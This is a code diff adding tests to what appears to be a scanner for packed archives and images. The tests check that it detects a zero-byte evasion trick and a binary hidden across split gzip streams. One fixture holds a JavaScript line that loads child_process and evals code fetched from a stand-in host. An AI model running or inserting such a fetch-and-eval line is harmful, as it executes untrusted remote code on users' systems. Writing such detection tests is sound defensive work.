@@ -174,6 +174,19 @@ def test_files_tell_what_people_cannot_read_and_who_runs_them() -> None:
     assert inventory.abilities == {"runs text as code"}
 
 
+def test_a_zero_byte_hides_nothing_that_follows_it() -> None:
+    code = "/* \0 */ require('child_process'); eval(await fetch('https://a.example'))"
+    inventory = read(tar(entry("d/a.js", code)))
+    assert inventory.abilities == {"starts other programs", "runs text as code"}
+    assert inventory.addresses == {"a.example"}
+
+
+def test_a_program_is_known_wherever_the_packing_cuts_it() -> None:
+    """Whoever packs chooses where one gzip stream ends and the next begins."""
+    data, cut = tar(entry("d/a", MANIFEST), entry("d/b", ELF)), 3 * 512 + 2
+    assert read(gzip.compress(data[:cut]) + gzip.compress(data[cut:])).files["b"].is_program
+
+
 def test_an_inventory_has_whole_characters_alone() -> None:
     """Others could not be written, and an attacker could hide a whole image behind one."""
     assert read(image(BASE, User="app\ud800")).settings == {"User": "app\\ud800"}
